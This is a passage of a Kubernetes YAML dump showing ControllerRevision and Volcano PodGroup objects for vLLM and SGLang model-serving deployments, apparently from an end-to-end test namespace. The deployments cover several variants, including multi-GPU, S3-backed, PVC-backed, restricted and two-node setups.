  uid: ea6a82e8-e393-44bf-99b5-5676f8e59654
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --data-parallel-size=2
          - --enable-expert-parallel
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=experts
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          - name: VLLM_ENGINE_READY_TIMEOUT_S
            value: "3600"
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "2"
            requests:
              cpu: "2"
              memory: 12Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --data-parallel-size=2
            - --enable-expert-parallel
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
              requests:
                cpu: "2"
                memory: 12Gi
      name: server
    route:
      models:
      - experts
    weightsModel: org/experts
  weights:
    claimName: models
    model: org/experts
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 4042b0c935b9754b8a240e9a35e7ec58
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:36Z"
  labels:
    modelserving.volcano.sh/name: experts
    modelserving.volcano.sh/revision: 75c6c6bd8d
  name: experts-75c6c6bd8d
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: experts
    uid: 627d2e6e-348d-48c6-913a-95adbdb92280
  uid: 48b08ec6-a5de-45a0-8c00-8ba89041b07c
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=one-gpu
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - one-gpu
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 7bd933c1a123e03240711d71d8c2dde5
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:49Z"
  labels:
    modelserving.volcano.sh/name: one-gpu
    modelserving.volcano.sh/revision: 6cd96b8f9d
  name: one-gpu-6cd96b8f9d
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: one-gpu
    uid: 3cb7f6ed-20de-41d5-8f97-56387af37995
  uid: 1c3c7005-786a-462a-aa3c-07494f8304a9
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - s3://models/tuned
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=own-bucket
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: RUNAI_STREAMER_MEMORY_LIMIT
            value: "0"
          envFrom:
          - secretRef:
              name: bucket
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - s3://models/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: RUNAI_STREAMER_MEMORY_LIMIT
              value: "0"
            envFrom:
            - secretRef:
                name: bucket
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - own-bucket
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 14213636030ace4760c784dfc9a5db22
  creationTimestamp: "2027-01-04T14:57:41Z"
  labels:
    modelserving.volcano.sh/name: own-bucket
    modelserving.volcano.sh/revision: 689fd84fd6
  name: own-bucket-689fd84fd6
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-bucket
    uid: 1ce0a003-36fe-4aa0-83ee-0fe0ea7a36a6
  uid: 5e69345b-0cff-43fe-bd4a-055b858d7241
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - /mnt/weights/tuned
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=own-claim
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: HF_HUB_OFFLINE
            value: "1"
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /mnt/weights
            name: weights
            readOnly: true
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - name: weights
          persistentVolumeClaim:
            claimName: models
            readOnly: true
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - /mnt/weights/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_HUB_OFFLINE
              value: "1"
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/weights
              name: weights
              readOnly: true
          volumes:
          - name: weights
            persistentVolumeClaim:
              claimName: models
              readOnly: true
      name: server
    route:
      models:
      - own-claim
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 1462df28b29737e2ed64f55a4bdd9f25
  creationTimestamp: "2027-01-04T14:57:42Z"
  labels:
    modelserving.volcano.sh/name: own-claim
    modelserving.volcano.sh/revision: 599d75bf5c
  name: own-claim-599d75bf5c
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-claim
    uid: b7d1475f-9e33-483b-ad0b-701a91c5025f
  uid: 4e8ee5b6-92e6-40e5-af95-94ca4f07976d
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=restricted
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: VLLM_LOGGING_LEVEL
            value: DEBUG
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          - name: HTTPS_PROXY
            value: http://proxy.example:3128
          - name: HTTP_PROXY
            value: http://proxy.example:3128
          - name: NO_PROXY
            value: localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-v6npp
          - name: USER
            value: vllm
          - name: XDG_CACHE_HOME
            value: /var/cache/vllm
          - name: HOME
            value: /var/cache/vllm
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              cpu: "2"
              memory: 16Gi
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          securityContext:
            allowPrivilegeEscalation: false
            capabilities:
              drop:
              - ALL
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
          - mountPath: /var/cache/vllm
            name: vllm-cache
        enableServiceLinks: false
        securityContext:
          runAsNonRoot: true
          runAsUser: 65532
          seccompProfile:
            type: RuntimeDefault
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
        - emptyDir: {}
          name: vllm-cache
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: VLLM_LOGGING_LEVEL
              value: DEBUG
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            - name: HTTPS_PROXY
              value: http://proxy.example:3128
            - name: HTTP_PROXY
              value: http://proxy.example:3128
            - name: NO_PROXY
              value: localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-v6npp
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                cpu: "2"
                memory: 16Gi
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            securityContext:
              allowPrivilegeEscalation: false
              capabilities:
                drop:
                - ALL
          securityContext:
            runAsNonRoot: true
            runAsUser: 65532
            seccompProfile:
              type: RuntimeDefault
      name: server
    route:
      models:
      - restricted
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: e213439a3c888225ab95037d4832d400
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:48Z"
  labels:
    modelserving.volcano.sh/name: restricted
    modelserving.volcano.sh/revision: 554469955d
  name: restricted-554469955d
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: restricted
    uid: 2f9616d6-09aa-4dab-90fd-58d5c2f0b70c
  uid: d7808fc4-7b0c-4f0c-ade5-2a97d932e687
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --tool-call-parser=qwen
          - --reasoning-parser=qwen3
          - --served-model-name=sglang
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - sglang
    weightsModel: org/dense
  weights:
    claimName: models
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 69f45d6f0eca1a8080c5c6f9e25c1761
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: HuggingFace/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:44Z"
  labels:
    modelserving.volcano.sh/name: sglang
    modelserving.volcano.sh/revision: 88cfcfb74
  name: sglang-88cfcfb74
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang
    uid: 879af55d-379c-451f-b8dc-06a0712cbbd9
  uid: 15ebc784-d323-476b-ae3a-d23d6a686e27
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=shared-gpu
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - shared-gpu
    weightsModel: org/dense
  weights:
    hostPath: /mnt/models
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 9bbddc22a028bd0ea7b54a7cb1cd9389
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
    gangway.dev/weights-without-subpath: "true"
  creationTimestamp: "2027-01-04T14:57:46Z"
  labels:
    modelserving.volcano.sh/name: shared-gpu
    modelserving.volcano.sh/revision: 6c4ffc5b7c
  name: shared-gpu-6c4ffc5b7c
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: shared-gpu
    uid: bfe2b094-3156-41eb-a7ea-abfa73f0a5e0
  uid: baba07df-ed49-46b8-a036-2e8151d51e8a
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --pipeline-parallel-size=2
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --kv-cache-dtype=fp8
          - --served-model-name=two-nodes
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --pipeline-parallel-size=2
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --kv-cache-dtype=fp8
          - --served-model-name=two-nodes
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --pipeline-parallel-size=2
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            - --kv-cache-dtype=fp8
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      workerReplicas: 1
    route:
      models:
      - two-nodes
    weightsModel: org/dense
  weights:
    claimName: models
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 04bfab900fe5d89fd3b8cfee0de210fc
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:52Z"
  labels:
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/revision: 6fddffcfbb
  name: two-nodes-6fddffcfbb
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 5e735f2d-d5db-4bda-9ce0-182db51a801b
  uid: a423b500-71eb-4954-a084-eeb21f181b5d
revision: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: adapter
  creationTimestamp: "2027-01-04T14:57:38Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: adapter-0
    modelserving.volcano.sh/group-name: adapter-0
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/revision: 54cdbcc66c
  name: adapter-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: fb9baa0e-3a31-4e05-9443-4052b5e840bd
  uid: 3dd21598-287a-43d2-b06c-cf0aafa99227
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: adapter
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:39Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 6e73974a-da90-4c6f-9fe8-67bb8bb8a639
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: cpu
  creationTimestamp: "2027-01-04T14:57:51Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: cpu-0
    modelserving.volcano.sh/group-name: cpu-0
    modelserving.volcano.sh/name: cpu
    modelserving.volcano.sh/revision: 6c8858b97b
  name: cpu-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: cpu
    uid: e2816d08-d5ff-4071-97ce-956ed19589d9
  uid: 29241159-dc67-4686-8df1-dc4aec570fcb
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 5Gi
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: cpu
